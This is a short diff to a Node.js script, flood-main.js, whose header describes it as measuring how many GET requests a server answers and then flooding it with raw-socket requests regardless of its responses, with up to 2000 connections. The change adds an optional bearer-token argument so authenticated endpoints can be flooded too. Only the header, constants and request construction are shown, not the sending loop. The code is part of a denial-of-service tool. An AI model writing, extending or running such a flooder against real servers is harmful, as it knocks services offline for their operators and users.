@@ -1,5 +1,5 @@
 /**
- * `node flood-main.js URL TIMES`: measures how many GETs a server answers, then sends so many times that, whatever it
+ * `node flood-main.js URL TIMES [TOKEN]`: measures how many GETs a server answers, then sends so many times that, whatever it
  * answers. It uses bare sockets, because an HTTP client costs more than the server's refusal.
  */
 import { connect, type Socket } from 'node:net';
@@ -12,7 +12,8 @@ const CONNECTIONS_MAX = 2000;
 const CALIBRATION = { connections: 16, ms: 2000 };
 
 const url = new URL(process.argv[2] ?? '');
-const request = Buffer.from(`GET ${url.pathname} HTTP/1.1\r\nHost: ${url.host}\r\n\r\n`);
+const access = process.argv[4] === undefined ? '' : `Authorization: Bearer ${process.argv[4]}\r\n`;
+const request = Buffer.from(`GET ${url.pathname} HTTP/1.1\r\nHost: ${url.host}\r\n${access}\r\n`);
 const idle: Socket[] = [];
 let counts = { sent: 0, served: 0, refused: 0 };
 let [connections, isCalibrating] = [0, true];
